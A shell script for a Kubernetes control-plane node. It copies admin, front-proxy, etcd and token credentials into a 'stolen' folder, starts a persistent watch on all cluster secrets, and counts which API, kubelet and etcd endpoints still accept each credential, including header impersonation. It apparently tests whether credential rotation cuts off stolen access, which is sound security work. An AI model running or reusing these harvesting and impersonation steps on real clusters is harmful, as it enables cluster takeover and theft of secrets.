# On a control-plane node. `steal` keeps four credentials; `count_open` prints how many ports accept each, and whether the watch runs.
mkdir -p /root/stolen && cd /root/stolen || exit
kube=/etc/kubernetes

steal() { # token
  file=$kube/super-admin.conf
  [ -e $file ] || file=$kube/admin.conf
  for part in certificate key; do sed -n "s/ *client-$part-data: //p" $file | base64 -d; done >admin
  cat $kube/pki/front-proxy-client.crt $kube/pki/front-proxy-client.key >proxy
  cat $kube/pki/apiserver-etcd-client.* /etc/ssl/etcd/ssl/node-node1*.pem >etcd 2>/dev/null
  echo "$1" >token
  sed -n 2p $kube/pki/ca.crt >ca-line
}

open_watch() {
  systemd-run -q --collect --unit=stolen-watch curl -sk --cert "$PWD/admin" 'https://127.0.0.1:6443/api/v1/secrets?watch=1&timeoutSeconds=9000'
}

count() { curl -skm 10 -w '\n=%{http_code}\n' "$@" | grep -cE '^=(200|403)'; }

count_open() { # the last digits of the control-plane nodes' addresses, and of all nodes
  api="https://10.99.0.1{$1}:6443/api"
  echo "$(count --cert ./admin "$api" "https://10.99.0.1{$2}:10250/healthz" 'https://127.0.0.1:{10257,10259}/configz')" \
    "$(count -H "Authorization: Bearer $(cat token)" "$api")" "$(count --cert ./proxy -H 'X-Remote-User: thief' "$api")" \
    "$(count --cert ./etcd "https://10.99.0.1{$1}:2379/version")" "$(systemctl is-active stolen-watch)"
}
